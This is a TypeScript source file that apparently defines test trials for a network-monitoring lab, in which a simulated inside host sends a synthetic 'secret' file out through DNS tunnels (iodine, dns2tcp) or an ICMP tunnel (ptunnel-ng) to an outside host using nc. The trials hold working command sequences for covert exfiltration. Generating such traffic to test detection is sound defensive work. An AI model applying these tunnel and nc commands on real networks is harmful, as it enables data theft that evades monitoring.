/** An internal host exfiltrates a file over DNS (iodine, dns2tcp) or ICMP (ptunnel-ng). */
import { ICMP } from '../packet.ts';
import { listening, write } from './services.ts';
import type { Host, Site } from './site.ts';
import { madeUp, type Trial } from './trial.ts';

/** The port that receives the file, and the local port of the tunnel's entry. */
const [SINK_PORT, ENTRY_PORT] = [9_000, 9_001];

type Ends = { readonly site: Site; readonly inside: Host; readonly outside: Host };

/** Starts both ends, and resolves to the address and port at which the host inside reaches the sink. */
type Dig = (ends: Ends) => Promise<readonly [string, number]>;

const tunnel = (name: string, programs: readonly string[], dig: Dig): Trial => ({
  name,
  class: 'data_exfil',
  programs: ['nc', ...programs],
  prepare: async (site) => {
    const [inside, outside] = [site.host('inside'), site.host('outside')];
    await inside.succeed(['ip', 'route', 'add', outside.address, 'dev', 'wire']);
    await outside.succeed(['ip', 'route', 'add', inside.address, 'dev', 'wire']);
    const text = madeUp(site, 30_000, 90_000);
    const file = write(site, 'secret', text);
    const sink = outside.start(['nc', '-dln', `${SINK_PORT}`]);
    await listening(outside, sink, '-t', SINK_PORT);
    return async () => {
      const [address, port] = await dig({ site, inside, outside });
      inside.start(['sh', '-c', 'exec nc -n "$0" "$1" < "$2"', address, `${port}`, file]);
      await sink.saw(new RegExp(text.slice(-32)));
    };
  },
});

const domainOf = (site: Site): string => `t.${madeUp(site, 5, 10)}.example`;

/** The server's address inside the iodine tunnel. */
const TUNNEL_SERVER = '172.31.7.1';

const iodine = (type: string): Trial =>
  tunnel(
    `iodine-${type.toLowerCase()}`,
    ['iodine', 'iodined'],
    async ({ site, inside, outside }) => {
      const [domain, both] = [domainOf(site), ['-f', '-P', madeUp(site, 8, 8)]];
      await outside.start(['iodined', ...both, TUNNEL_SERVER, domain]).saw(/Listening to dns/);
      const client = inside.start(['iodine', ...both, '-r', '-T', type, outside.address, domain]);
      await client.saw(/Connection setup complete/);
      return [TUNNEL_SERVER, SINK_PORT];
    },
  );

const dns2tcp: Dig = async ({ site, inside, outside }) => {
  const domain = domainOf(site);
  const lines = [
    `listen = ${outside.address}`,
    `domain = ${domain}`,
    `resources = sink:127.0.0.1:${SINK_PORT}`,
  ];
  const file = write(site, 'dns2tcpd.conf', `${lines.join('\n')}\n`);
  await listening(outside, outside.start(['dns2tcpd', '-F', '-f', file]), '-u', 53);
  const client = inside.start([
    'dns2tcpc',
    '-z',
    domain,
    '-r',
    'sink',
    '-l',
    `${ENTRY_PORT}`,
    outside.address,
  ]);
  await listening(inside, client, '-t', ENTRY_PORT);
  return ['127.0.0.1', ENTRY_PORT];
};

const ptunnel: Dig = async ({ inside, outside }) => {
  const sink = ['-r127.0.0.1', `-R${SINK_PORT}`];
  await listening(outside, outside.start(['ptunnel-ng', ...sink]), '-w', ICMP);
  const client = inside.start([
    'ptunnel-ng',
    '-p',
    outside.address,
    '-l',
    `${ENTRY_PORT}`,
    ...sink,
  ]);
  await listening(inside, client, '-t', ENTRY_PORT);
  return ['127.0.0.1', ENTRY_PORT];
};

export const TUNNEL_TRIALS: readonly Trial[] = [
  ...['NULL', 'TXT', 'CNAME'].map(iodine),
  tunnel('dns2tcp', ['dns2tcpc', 'dns2tcpd'], dns2tcp),
  tunnel('ptunnel', ['ptunnel-ng'], ptunnel),
];
